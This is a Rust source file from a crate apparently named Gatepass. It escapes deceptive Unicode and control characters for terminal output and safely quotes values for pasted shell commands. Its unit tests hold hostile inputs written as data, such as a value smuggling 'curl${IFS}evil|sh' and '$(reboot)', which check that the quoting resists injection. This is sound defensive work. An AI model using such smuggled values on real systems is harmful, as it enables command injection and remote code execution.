//! Detects deceptive characters and escapes untrusted strings for terminal output. Shared by the
//! plugin and the issuer.
//!
//! `gatepass-core` uses this crate, so it may depend only on libraries that do no I/O, and on no
//! other Gatepass crate.

mod joiner;
mod sanitize;
mod typed;
pub mod yaml;

use std::fmt;

use icu_properties::props::{
    DefaultIgnorableCodePoint, Emoji, GeneralCategory, NoncharacterCodePoint,
};
use icu_properties::{CodePointMapData, CodePointSetData};
pub use joiner::JOINERS;
pub use sanitize::sanitize;
pub use typed::check_typed_name;

/// Displays an untrusted string. Control, format and invisible characters, such as bidi overrides,
/// appear as `\u{…}`, so that a claim or an error description cannot move the cursor, reorder a
/// line or hide text. Runs of spaces are collapsed, and long strings are truncated.
#[derive(Clone, Debug, PartialEq, Eq)]
pub struct Escaped<T>(pub T);

impl Escaped<String> {
    /// Copies the string, for errors that must own it.
    pub fn new(text: &str) -> Self {
        Self(text.to_owned())
    }
}

impl<T: AsRef<str>> fmt::Display for Escaped<T> {
    fn fmt(&self, f: &mut fmt::Formatter<'_>) -> fmt::Result {
        const MAX_CHARS: usize = 500;

        let mut after_space = false;
        for (index, (c, plain)) in classify_chars(self.0.as_ref()).enumerate() {
            if index == MAX_CHARS {
                return f.write_str("…");
            }
            // A run of spaces could push the remaining text onto a new line, where it would look
            // like the program's own output.
            let is_space = plain && c.is_whitespace();
            let is_repeated_space = is_space && after_space;
            if !plain {
                write!(f, "{}", c.escape_unicode())?;
            } else if !is_repeated_space {
                write!(f, "{c}")?;
            }
            after_space = is_space;
        }
        Ok(())
    }
}

/// Makes a whole message safe for a terminal, and keeps its line breaks. Call it just before
/// printing, as a safeguard in case an untrusted value in the message was not escaped.
pub fn message(text: &str) -> String {
    let mut escaped = String::with_capacity(text.len());
    for (c, is_safe) in classify_chars(text) {
        if c != '\n' && !is_safe {
            escaped.extend(c.escape_unicode())
        } else {
            escaped.push(c)
        }
    }
    escaped
}

/// Makes JSON safe for a terminal. Unsafe characters become JSON escapes, so the value stays the
/// same.
pub fn json(text: &str) -> String {
    let mut escaped = String::with_capacity(text.len());
    for (c, is_safe) in classify_chars(text) {
        if c != '\n' && !is_safe {
            for unit in c.encode_utf16(&mut [0; 2]) {
                escaped.push_str(&format!("\\u{unit:04x}"));
            }
        } else {
            escaped.push(c)
        }
    }
    escaped
}

/// Quotes a value where needed, for a command that users paste into a shell. Prefers double quotes,
/// which work in sh, PowerShell and cmd, and falls back to single quotes on Unix. Returns
/// `placeholder` if the value cannot be quoted safely.
pub fn argument(value: &str, placeholder: &str) -> String {
    // The characters in `bare` need no quoting in any shell. Those in `special` are interpreted
    // within double quotes by at least one shell.
    let (bare, special) = if cfg!(windows) {
        ("/._-+:\\", "\"$`%“”„")
    } else {
        ("/._-+:", "\"$`%!\\“”„")
    };

    let is_bare = |c: char| c.is_alphanumeric() || bare.contains(c);
    let is_displayable = classify_chars(value).all(|(_, plain)| plain);
    if is_displayable && !value.is_empty() && value.chars().all(is_bare) {
        value.to_owned()
    } else if is_displayable && !value.contains(|c| special.contains(c)) && !value.ends_with('\\') {
        format!("\"{value}\"")
    } else if is_displayable && cfg!(unix) {
        format!("'{}'", value.replace('\'', r"'\''"))
    } else {
        placeholder.to_owned()
    }
}

/// Whether a string is a single line that cannot be mistaken for several lines when it wraps. It
/// must be non-empty, with no invisible characters and no leading, trailing or repeated whitespace.
pub fn is_one_line(text: &str) -> bool {
    classify_chars(text).all(|(_, plain)| plain)
        && !text.split(char::is_whitespace).any(str::is_empty)
}

/// Maximum number of combining marks on one letter. No living language needs more, and a tall stack
/// of marks covers adjacent lines.
const MAX_MARKS: usize = 4;

/// Yields each character with a flag that is true if the character is safe to display unescaped. A
/// safe character satisfies [`is_plain`], is the variation selector of an emoji, or is a joiner
/// that a word's spelling needs. A combining mark must also follow a non-space character, with at
/// most four marks on one letter.
pub fn classify_chars(text: &str) -> impl Iterator<Item = (char, bool)> {
    let mut previous = None;
    let mut mark_count = 0;
    text.char_indices().map(move |(offset, c)| {
        let plain = match general_category(c) {
            GeneralCategory::NonspacingMark | GeneralCategory::EnclosingMark => {
                mark_count += 1;
                let has_base_char =
                    previous.is_some_and(|previous: char| !previous.is_whitespace());
                // U+FE0F selects emoji presentation, as in ⚠️. It is invisible, so it is allowed
                // only after an emoji. A digit is treated as an emoji only in a keycap sequence, as
                // in 1️⃣.
                let has_keycap = || text[offset..].starts_with("\u{fe0f}\u{20e3}");
                let is_emoji_selector = c == '\u{fe0f}'
                    && previous.is_some_and(|previous| {
                        CodePointSetData::new::<Emoji>().contains(previous)
                            && (!previous.is_ascii() || has_keycap())
                    });
                has_base_char && mark_count <= MAX_MARKS && (is_emoji_selector || is_plain(c))
            }
            _ if JOINERS.contains(&c) => joiner::affects_shape(text, offset),
            _ => {
                mark_count = 0;
                is_plain(c)
            }
        };
        previous = Some(c);
        (c, plain)
    })
}

/// Whether a character is safe to display unescaped. This excludes [`is_control`] characters,
/// invisible and blank characters, and private-use characters, which each font draws differently.
pub fn is_plain(c: char) -> bool {
    // Skip the Unicode table lookups for ASCII. They are slow when a user has a thousand group
    // names to check.
    if c.is_ascii() {
        return !c.is_ascii_control();
    }
    !is_control(c)
        && general_category(c) != GeneralCategory::PrivateUse
        && !is_blank(c)
        && !CodePointSetData::new::<DefaultIgnorableCodePoint>().contains(c)
        && !CodePointSetData::new::<NoncharacterCodePoint>().contains(c)
}

/// Whether a character changes how the text around it looks: control and format characters, line
/// and paragraph separators.
pub fn is_control(c: char) -> bool {
    matches!(
        general_category(c),
        GeneralCategory::Control
            | GeneralCategory::Format
            | GeneralCategory::LineSeparator
            | GeneralCategory::ParagraphSeparator
    )
}

fn general_category(c: char) -> GeneralCategory {
    CodePointMapData::<GeneralCategory>::new().get(c)
}

/// Whether a character looks like a space although no Unicode 17 property marks it as blank. These
/// are the blank Braille pattern, the blank Egyptian hieroglyphs, the Khitan small script filler,
/// and the musical null notehead.
fn is_blank(c: char) -> bool {
    matches!(
        c,
        '\u{2800}' | '\u{13441}' | '\u{13442}' | '\u{16fe4}' | '\u{1d159}'
    )
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn escapes_only_deceptive_characters() {
        assert_eq!(
            Escaped("a\u{1b}[2J\n\u{202e}ü \u{34f} \u{fe01}⚠\u{fe0f} 1\u{fe0f}\u{20e3} 1\u{fe0f}")
                .to_string(),
            "a\\u{1b}[2J\\u{a}\\u{202e}ü \\u{34f} \\u{fe01}⚠\u{fe0f} 1\u{fe0f}\u{20e3} 1\\u{fe0f}"
        );
    }

    #[test]
    fn only_printable_ascii_is_plain() {
        assert!(('\0'..='\u{7f}').filter(|c| is_plain(*c)).eq(' '..='~'));
    }

    #[test]
    fn collapses_repeated_spaces() {
        assert_eq!(Escaped("a  \u{3000} next: b").to_string(), "a next: b");
    }

    #[cfg(unix)]
    #[test]
    fn quoted_argument_passes_through_shell_unchanged() {
        for value in [
            "prod",
            "",
            "two  words",
            "https://[fd00::1]:8443",
            "prod;curl${IFS}evil|sh;",
            "$(reboot)`x`",
            "it's",
            "a\\",
            "\"!!\" 100%",
            "~root",
            "*",
            "#x",
            "“a”",
            "ärger",
        ] {
            let script = format!("printf %s {}", argument(value, "WORD"));
            let shell = std::process::Command::new("sh")
                .args(["-c", &script])
                .output()
                .unwrap();
            assert_eq!(String::from_utf8(shell.stdout).unwrap(), value, "{script}");
        }
        assert_eq!(
            argument("/home/alice/prod-4f.kit", "KIT"),
            "/home/alice/prod-4f.kit"
        );
        assert_eq!(
            argument("a b", "KIT"),
            "\"a b\"",
            "cmd and PowerShell also accept it"
        );
        for deceptive in ["a\nb", "a\u{1b}[2Jb", "a\u{202e}b"] {
            assert_eq!(
                argument(deceptive, "KIT"),
                "KIT",
                "invisible characters must not be pasted"
            );
        }
    }

    #[test]
    fn truncates_long_strings() {
        assert_eq!(Escaped("x".repeat(9000)).to_string().chars().count(), 501);
    }
}
